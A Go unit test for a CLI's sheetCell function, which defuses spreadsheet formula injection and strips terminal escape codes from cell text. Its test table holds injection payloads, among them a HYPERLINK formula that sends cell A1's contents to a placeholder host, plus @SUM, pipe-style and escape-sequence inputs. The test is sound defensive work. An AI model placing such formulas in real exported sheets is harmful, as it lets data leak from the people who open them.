package cli

import "testing"

// TestSheetCell: no cell is run as a formula, and numbers stay numbers.
func TestSheetCell(t *testing.T) {
	for text, want := range map[string]string{
		"": "", "oil is low": "oil is low", "a=b": "a=b", "-7.5": "-7.5", "+1e9": "+1e9", "-": "'-",
		`=HYPERLINK("http://x/"&A1)`: `'=HYPERLINK("http://x/"&A1)`, "@SUM(A1)": "'@SUM(A1)", "-1+1|x": "'-1+1|x", "+1+1": "'+1+1", " =1+1": "' =1+1",
		"\t=1+1": `\t=1+1`, "\tx": `\tx`, "\r=1+1": `\r=1+1`, "one\r\n\x1b[2Jtwo": "one\n" + `\x1b[2Jtwo`,
		"x; =1+1;y=1": "x;' =1+1;y=1", "x\n@SUM(A1)": "x\n'@SUM(A1)",
	} {
		if got := sheetCell(text); got != want {
			t.Errorf("%q becomes %q, not %q", text, got, want)
		}
	}
}
